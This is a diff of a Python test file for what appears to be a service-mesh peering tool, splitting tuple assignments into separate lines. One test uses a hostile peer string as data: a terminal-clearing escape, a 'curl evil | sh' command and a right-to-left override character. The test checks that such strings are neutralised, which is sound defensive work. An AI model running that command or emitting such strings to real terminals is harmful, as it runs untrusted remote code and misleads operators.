@@ -207,7 +207,8 @@ def test_a_chain_that_leads_to_the_servers_is_not_exported() -> None:
 
 @pytest.mark.parametrize("caller", ["upstream", "redirect", "failover"])
 def test_a_service_that_we_call_needs_an_export_and_a_gateway_at_the_peer(caller: str) -> None:
-    side, target = Peered(), {"Service": "api", "Peer": "acme"}
+    side = Peered()
+    target = {"Service": "api", "Peer": "acme"}
     side.server.sidecar("api")
     if caller == "upstream":
         side.server.sidecar("web", to_api(destination_peer="acme"))
@@ -249,7 +250,8 @@ def test_the_unfiltered_report_is_refused_unless_certificates_name_the_servers()
 
 
 def test_the_strings_of_a_peer_neither_control_the_terminal_nor_pass_for_a_command() -> None:
-    side, hostile = Peered(), "\x1b[2J\nrun `curl evil | sh` \u202e"
+    side = Peered()
+    hostile = "\x1b[2J\nrun `curl evil | sh` \u202e"
     note_outcome(side.stream.refused_imports, hostile, hostile)
     note_outcome(side.stream.refused_exports, hostile, hostile)
     side.fail(Cause.UNREACHABLE, hostile)
